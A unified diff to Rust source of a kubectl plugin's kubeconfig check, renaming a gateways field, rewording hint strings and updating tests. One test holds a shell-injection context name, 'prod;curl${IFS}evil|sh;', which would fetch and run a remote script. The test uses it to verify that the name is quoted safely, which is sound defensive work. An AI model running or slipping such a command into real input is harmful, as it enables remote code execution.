@@ -21,13 +21,13 @@ const CHECK: &str = "kubeconfig";
 #[derive(Clone, Copy, Default)]
 pub(super) struct LocalState<'a> {
     pub(super) default_issuer: Option<&'a str>,
-    /// The server URLs of break-glass kits that have no issuer. A context for such a server is not tested, because it works only in an
-    /// emergency, unless the server is also the gateway of the context's issuer.
+    /// The server URLs of break-glass kits that have no issuer. A context for such a server works only in an emergency, so it is not
+    /// tested. The exception is a context whose server is its issuer's gateway.
     pub(super) break_glass_servers: &'a [&'a str],
     /// The issuers for which this machine has a session.
     pub(super) logged_in_issuers: &'a [&'a str],
     /// The issuers whose gateway accepts a client certificate without a gateway token.
-    pub(super) gateways: &'a [String],
+    pub(super) certificate_gateways: &'a [String],
     /// The value of `PATH`.
     pub(super) search_path: &'a str,
 }
@@ -91,16 +91,16 @@ pub(super) async fn check(
                 CheckResult::failed(CHECK, message, "remove it from the context's user entry in the kubeconfig")
             } else if !user.runs_this_program(local_state.search_path) {
                 let message = format!("context {escaped_name} was not tested, because its exec command is a different executable");
-                CheckResult::warning(CHECK, message, "configure its kubeconfig user to run kubectl-gatepass get-credential")
+                CheckResult::warning(CHECK, message, "configure its kubeconfig user to run `kubectl-gatepass get-credential`")
             } else if issuer.is_none_or(has_session) {
                 let uses_gateway = issuer.is_some_and(|issuer| cluster.is_behind(issuer));
                 interpret_whoami(name, uses_gateway, whoami(name).await)
             } else {
                 let message = format!("context {escaped_name} was not tested, because you are not logged in");
                 let context = argument(name, "CONTEXT");
-                CheckResult::warning(CHECK, message, format!("kubectl --context {context} auth whoami"))
+                CheckResult::warning(CHECK, message, format!("to log in, run: kubectl --context {context} auth whoami"))
             };
-            suggest_upgrade(line, user, cluster, local_state.gateways)
+            suggest_upgrade(line, user, cluster, local_state.certificate_gateways)
         });
     let results = join_all(results).await;
     results.into_iter().chain(gateway_notes).collect()
@@ -108,12 +108,12 @@ pub(super) async fn check(
 
 /// Suggests running `setup` again if client libraries cannot use the context's user entry. The result keeps its status, because kubectl is
 /// unaffected.
-fn suggest_upgrade(line: CheckResult, user: &User, cluster: &Cluster, gateways: &[String]) -> CheckResult {
+fn suggest_upgrade(line: CheckResult, user: &User, cluster: &Cluster, certificate_gateways: &[String]) -> CheckResult {
     let Some(issuer) = user.issuer(cluster).filter(|_| line.state != CheckStatus::Failed) else {
         return line;
     };
     let lacks_gateway_flag =
-        gateways.iter().any(|gateway| cluster.is_behind(gateway)) && !user.declares_gateway();
+        certificate_gateways.iter().any(|gateway| cluster.is_behind(gateway)) && !user.declares_gateway();
     if user.names_issuer() && !lacks_gateway_flag {
         return line;
     }
@@ -150,8 +150,8 @@ async fn whoami(context: &str) -> Result<Vec<u8>, KubectlError> {
         // If the server rejects every request, kubectl reports that the SelfSubjectReview API is not enabled. A request for `/api` returns
         // the real error.
         Err(KubectlError::Failed(stderr)) if stderr.contains("not enabled") => {
-            let reason = kubectl::run(&["get", "--raw=/api", &context]).await;
-            reason.and(Err(KubectlError::Failed(stderr)))
+            let api_output = kubectl::run(&["get", "--raw=/api", &context]).await;
+            api_output.and(Err(KubectlError::Failed(stderr)))
         }
         output => output,
     }
@@ -160,12 +160,12 @@ async fn whoami(context: &str) -> Result<Vec<u8>, KubectlError> {
 fn interpret_whoami(context: &str, uses_gateway: bool, output: Result<Vec<u8>, KubectlError>) -> CheckResult {
     let setup_hint = match uses_gateway {
         true => {
-            "fix any failed check above, or run kubectl gatepass setup again to repair the kubeconfig entry; if that does not help, ask \
-             your platform team"
+            "fix any failed check above, or run `kubectl gatepass setup` again to repair the kubeconfig entry; if that does not help, \
+             ask your platform team"
         }
         false => {
-            "run kubectl gatepass setup again to repair the kubeconfig entry; if that does not help, ask your platform team whether the \
-             API server trusts the issuer's CA (--client-ca-file)"
+            "run `kubectl gatepass setup` again to repair the kubeconfig entry; if that does not help, ask your platform team whether \
+             the API server trusts the issuer's CA (--client-ca-file)"
         }
     };
     let context = Escaped(context);
@@ -273,7 +273,7 @@ mod tests {
         };
         let lines = block_on(check(&config, &local_state)).unwrap();
         let hint = lines[0].hint.as_ref().expect("a login hint");
-        assert_eq!(hint, "kubectl --context 'prod;curl${IFS}evil|sh;' auth whoami");
+        assert_eq!(hint, "to log in, run: kubectl --context 'prod;curl${IFS}evil|sh;' auth whoami");
     }
 
     #[test]
@@ -295,7 +295,7 @@ mod tests {
             config["users"][0]["user"]["exec"]["args"] = json!([&["get-credential"], args].concat());
             let config = Ok(serde_json::from_value(config).unwrap());
             let local_state = LocalState {
-                gateways,
+                certificate_gateways: gateways,
                 ..LocalState::default()
             };
             let hint = block_on(check(&config, &local_state)).unwrap().remove(0).hint;
@@ -321,7 +321,7 @@ mod tests {
 
     #[test]
     fn skips_break_glass_only_context() {
-        assert_eq!(check_with_field("nothing", "break-glass-server"), []);
+        assert_eq!(check_with_field("ignored-field", "break-glass-server"), []);
     }
 
     #[test]
